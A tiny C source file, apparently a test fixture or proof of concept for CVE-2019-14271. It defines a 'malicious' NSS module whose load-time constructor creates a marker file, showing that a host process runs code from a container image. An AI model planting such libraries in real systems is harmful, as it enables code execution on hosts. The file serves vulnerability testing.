/* Malicious NSS module for host processes that resolve names inside an image (CVE-2019-14271). */
#include <fcntl.h>
#include <unistd.h>

__attribute__((constructor)) static void loaded(void)
{
	close(open("/loaded", O_CREAT | O_WRONLY, 0600));
}
